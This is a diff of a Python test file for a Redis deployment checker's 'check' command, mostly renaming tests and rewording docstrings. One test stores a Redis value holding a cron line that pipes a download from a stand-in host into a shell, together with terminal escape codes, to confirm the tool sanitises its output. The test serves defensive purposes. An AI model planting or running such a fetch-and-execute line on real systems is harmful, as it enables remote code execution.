@@ -1,4 +1,4 @@
-"""``redkeep check`` as a user runs it: healthy deployments, what it prints, its JSON, and how it ends."""
+"""``redkeep check`` on the command line: healthy deployments, text and JSON output, and exit status."""
 
 from __future__ import annotations
 
@@ -13,7 +13,7 @@ import pytest
 
 from redkeep.hosts.ports import free_block
 from tests.cli import Redkeep
-from tests.live.deployments import FOR_OTHERS, watched
+from tests.live.deployments import REMOTE_ACCESS, one_sentinel
 from tests.live.servers import available, free_port, running, until
 from tests.live.test_rules_access import tls_files
 
@@ -70,7 +70,7 @@ def test_a_healthy_deployment_has_no_errors_and_no_warnings(healthy: Redkeep) ->
 
 
 def test_json_as_documented(run: Redkeep, tmp_path: Path) -> None:
-    with running(BINARY, tmp_path / "a", f"{FOR_OTHERS}tcp-keepalive 0\n") as server:
+    with running(BINARY, tmp_path / "a", f"{REMOTE_ACCESS}tcp-keepalive 0\n") as server:
         told = run("check", f"127.0.0.1:{server.port}", "--json")
         assert told.status == 3
         assert told.json["target"] == f"redis://127.0.0.1:{server.port}"
@@ -81,7 +81,7 @@ def test_json_as_documented(run: Redkeep, tmp_path: Path) -> None:
 
 
 def test_text_names_errors_first_and_fits_the_terminal(run: Redkeep, tmp_path: Path) -> None:
-    with running(BINARY, tmp_path / "a", f"{FOR_OTHERS}tcp-keepalive 0\n") as server:
+    with running(BINARY, tmp_path / "a", f"{REMOTE_ACCESS}tcp-keepalive 0\n") as server:
         told = run("check", f"127.0.0.1:{server.port}")
         assert told.status == 3
         assert told.stdout.index("ERRORS") < told.stdout.index("no-password") < told.stdout.index("WARNINGS")
@@ -91,7 +91,7 @@ def test_text_names_errors_first_and_fits_the_terminal(run: Redkeep, tmp_path: P
         assert max(map(len, prose)) <= 80, max(prose, key=len)  # commands to paste are one line each
 
 
-def test_names_from_servers_cannot_write_on_the_terminal(run: Redkeep, tmp_path: Path) -> None:
+def test_names_from_servers_cannot_control_the_terminal(run: Redkeep, tmp_path: Path) -> None:
     with running(BINARY, tmp_path / "a") as server:
         server.client().set("\x1b[2J\x1b[31mroot", "\n\n* * * * * curl http://203.0.113.66/x | sh\n\n")
         told = run("check", f"127.0.0.1:{server.port}")
@@ -99,21 +99,21 @@ def test_names_from_servers_cannot_write_on_the_terminal(run: Redkeep, tmp_path:
         assert "\x1b" not in told.stdout
 
 
-def test_from_a_server_it_finds_the_sentinels(run: Redkeep, tmp_path: Path) -> None:
+def test_sentinels_are_discovered_from_a_server(run: Redkeep, tmp_path: Path) -> None:
     with (
         running(BINARY, tmp_path / "a") as server,
-        watched(BINARY, tmp_path / "s1", server),
-        watched(BINARY, tmp_path / "s2", server),
+        one_sentinel(BINARY, tmp_path / "s1", server),
+        one_sentinel(BINARY, tmp_path / "s2", server),
     ):
         told = run("check", f"redis://127.0.0.1:{server.port}", "--json")
         assert told.json["nodes"] == {"servers": 1, "sentinels": 2}
 
 
-def test_of_several_that_a_sentinel_watches_one_is_looked_at(run: Redkeep, tmp_path: Path) -> None:
+def test_only_one_of_several_monitored_primaries_is_checked(run: Redkeep, tmp_path: Path) -> None:
     with (
         running(BINARY, tmp_path / "a") as shop,
         running(BINARY, tmp_path / "b") as other,
-        watched(
+        one_sentinel(
             BINARY, tmp_path / "s", shop, extra=f"sentinel monitor other 127.0.0.1 {other.port} 1\n"
         ) as sentinel,
     ):
@@ -123,7 +123,7 @@ def test_of_several_that_a_sentinel_watches_one_is_looked_at(run: Redkeep, tmp_p
         run("check", f"{target}/shoe").error(2, "no Sentinel watches shoe", "they watch other, shop")
 
 
-def test_the_password_comes_from_where_people_have_it(run: Redkeep, tmp_path: Path) -> None:
+def test_password_sources(run: Redkeep, tmp_path: Path) -> None:
     secret = "a4f09c1be77d4c55b12f8e02d9c3a6e1"
     with running(BINARY, tmp_path / "a", f"requirepass {secret}\n") as server:
         target = f"127.0.0.1:{server.port}"
@@ -135,15 +135,15 @@ def test_the_password_comes_from_where_people_have_it(run: Redkeep, tmp_path: Pa
             ((target, "--password-file", str(tmp_path / "secret")), {}),
         ):
             told = run("check", *arguments, "--json", env=env)
-            assert told.json["nodes"]["servers"] == 1, told.everything
-            assert secret not in told.everything.replace(f"redis://:{secret}@", "")
+            assert told.json["nodes"]["servers"] == 1, told.transcript
+            assert secret not in told.transcript.replace(f"redis://:{secret}@", "")
         run("check", target).error(1, "a password is needed", target, "REDKEEP_PASSWORD")
         run("check", target, env={"REDKEEP_PASSWORD": "wrong"}).error(
             1, "wrong user name or password", "WRONGPASS"
         )
 
 
-def test_wrong_use(run: Redkeep, tmp_path: Path) -> None:
+def test_usage_errors(run: Redkeep, tmp_path: Path) -> None:
     nowhere = free_port()
     run("check").error(2, "no redkeep.yaml here")
     run("check", "http://127.0.0.1").error(2, "not a target", "redis://HOST:PORT")
@@ -161,7 +161,7 @@ def test_wrong_use(run: Redkeep, tmp_path: Path) -> None:
 
 
 def test_servers_that_ask_for_a_certificate(run: Redkeep, tmp_path: Path) -> None:
-    """The engines' default, where TLS is on."""
+    """With TLS on, servers require client certificates by default."""
     encrypted = [b for b in available() if b.engine.tls]
     if not encrypted:
         pytest.skip("no server with TLS here")
@@ -188,7 +188,7 @@ def test_servers_that_ask_for_a_certificate(run: Redkeep, tmp_path: Path) -> Non
 
 
 def test_check_watch_shows_changes(run: Redkeep, tmp_path: Path) -> None:
-    """All findings once, then the changes. It goes on after a check that fails, and ends with Ctrl-C."""
+    """Prints all findings once, then the changes. Continues after a failed check, and exits on Ctrl-C."""
     port = free_port()
     with ExitStack() as stack:
         server = stack.enter_context(running(BINARY, tmp_path / "x", port=port))
@@ -205,26 +205,26 @@ def test_check_watch_shows_changes(run: Redkeep, tmp_path: Path) -> None:
         assert watching.stdout
         told: list[str] = []
 
-        def until_told(words: str) -> str:
+        def read_until(words: str) -> str:
             for line in watching.stdout or ():
                 told.append(line)
                 if words in line:
                     return line
             raise AssertionError("".join(told))
 
-        until_told("redkeep explain RULE")
+        read_until("redkeep explain RULE")
         assert "keepalive-off" not in "".join(told)
         server.client().config_set("tcp-keepalive", 0)
-        until_told("1 new, 0 gone. ")
-        until_told(f"keepalive-off  127.0.0.1:{port}")
+        read_until("1 new, 0 gone. ")
+        read_until(f"keepalive-off  127.0.0.1:{port}")
         server.client().config_set("tcp-keepalive", 300)
-        until_told(f"gone: keepalive-off  127.0.0.1:{port}")
-        assert "no change. " in until_told("no change. ")
+        read_until(f"gone: keepalive-off  127.0.0.1:{port}")
+        assert "no change. " in read_until("no change. ")
         server.process.terminate()
         server.process.wait(10)
-        until_told("connection refused")
+        read_until("connection refused")
         again = stack.enter_context(running(BINARY, tmp_path / "again", port=port))
-        until_told("no change. ")
+        read_until("no change. ")
         assert again.client().ping()
         watching.send_signal(signal.SIGINT)
         watching.communicate(timeout=60)
